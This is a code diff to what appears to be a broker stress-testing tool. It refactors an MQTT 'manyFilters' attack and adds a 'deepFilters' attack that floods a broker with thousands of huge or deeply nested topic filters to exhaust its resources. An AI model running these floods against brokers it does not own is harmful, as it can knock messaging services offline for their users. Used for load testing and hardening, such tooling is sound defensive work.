@@ -50,17 +50,31 @@ export const costlyRoutes: Attack = async (target) => {
   return '300 keys of 100 words against 4096 bindings with 13 wildcards; 5000 messages against 20,000 bindings of headers'
 }
 
-export const manyFilters: Attack = async (target) => {
-  const filters = times(50_000, (i) => `a/${i}/#`)
-  const subscriptions = filters.map((topic) => ({ topic, qos: 0 as const }))
-  const subscribe = generate({ cmd: 'subscribe', messageId: 1, subscriptions })
-  const unsubscribe = generate({ cmd: 'unsubscribe', messageId: 1, unsubscriptions: filters })
-  const ping = generate({ cmd: 'pingreq' })
+const subscribeTo = (filters: readonly string[]): Buffer =>
+  generate({
+    cmd: 'subscribe',
+    messageId: 1,
+    subscriptions: filters.map((topic) => ({ topic, qos: 0 })),
+  })
+
+/** Sends the packets in a clean session, which waits for no disk, and leaves when they are answered. */
+async function visit(target: Target, ...packets: Buffer[]): Promise<void> {
   const who = { clientId: 'c', username: user, password: Buffer.from(password) }
-  const frames = [generate({ cmd: 'connect', ...who }), subscribe, unsubscribe, subscribe, ping]
+  const frames = [generate({ cmd: 'connect', ...who }), ...packets, generate({ cmd: 'pingreq' })]
   const socket = await converse(target, 'mqtt', frames, '\xd0\0')
   socket.destroy()
   // The broker removes the subscriptions meanwhile.
   await pause(2000)
+}
+
+export const deepFilters: Attack = async (target) => {
+  await visit(target, subscribeTo(times(2000, (i) => `${i}${'/a'.repeat(999)}`)))
+  return 'one packet with 2000 MQTT filters of 1000 levels'
+}
+
+export const manyFilters: Attack = async (target) => {
+  const filters = times(50_000, (i) => `a/${i}/#`)
+  const unsubscribe = generate({ cmd: 'unsubscribe', messageId: 1, unsubscriptions: filters })
+  await visit(target, subscribeTo(filters), unsubscribe, subscribeTo(filters))
   return 'packets with 50,000 MQTT filters: subscribe, unsubscribe, subscribe and leave'
 }
